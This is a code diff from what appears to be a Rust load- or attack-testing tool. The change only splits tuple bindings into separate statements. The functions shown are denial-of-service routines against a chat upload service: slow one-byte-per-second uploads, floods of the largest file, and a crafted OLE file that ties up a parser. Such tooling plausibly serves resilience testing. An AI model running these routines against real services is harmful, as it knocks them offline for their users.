@@ -40,7 +40,8 @@ async fn stall_responses(attacker: &Attacker, path: &str, token: &str) -> Result
 
 /// Keeps many uploads open with one byte a second each.
 pub(super) async fn upload_slowly(attacker: &Attacker) -> Result<(), Refusal> {
-    let (chat, client) = (attacker.start_chat().await?, &attacker.client);
+    let chat = attacker.start_chat().await?;
+    let client = &attacker.client;
     let begin_upload = async |_| {
         let request = client.build_upload_request(&chat.id, &chat.token);
         let (response, mut body) = client.begin_request(request).await?;
@@ -61,14 +62,16 @@ pub(super) async fn upload_slowly(attacker: &Attacker) -> Result<(), Refusal> {
 
 /// Uploads the largest file again and again, and names it in no message.
 pub(super) async fn flood_with_uploads(attacker: &Attacker) -> Result<(), Refusal> {
-    let (chat, content) = (attacker.start_chat().await?, largest_file());
+    let chat = attacker.start_chat().await?;
+    let content = largest_file();
     let upload = async |_| upload_file(attacker, &chat, content.clone()).await.map(drop);
     attacker.repeat(Pace { at_once: 8, per_second: 20 }, upload).await
 }
 
 /// Uploads a small file that keeps a parser of OLE files busy for seconds.
 pub(super) async fn upload_crafted_files(attacker: &Attacker) -> Result<(), Refusal> {
-    let (chat, content) = (attacker.start_chat().await?, crafted_ole_file());
+    let chat = attacker.start_chat().await?;
+    let content = crafted_ole_file();
     let upload = async |_| upload_file(attacker, &chat, content.clone()).await.map(drop);
     attacker.repeat(Pace { at_once: 8, per_second: 200 }, upload).await
 }
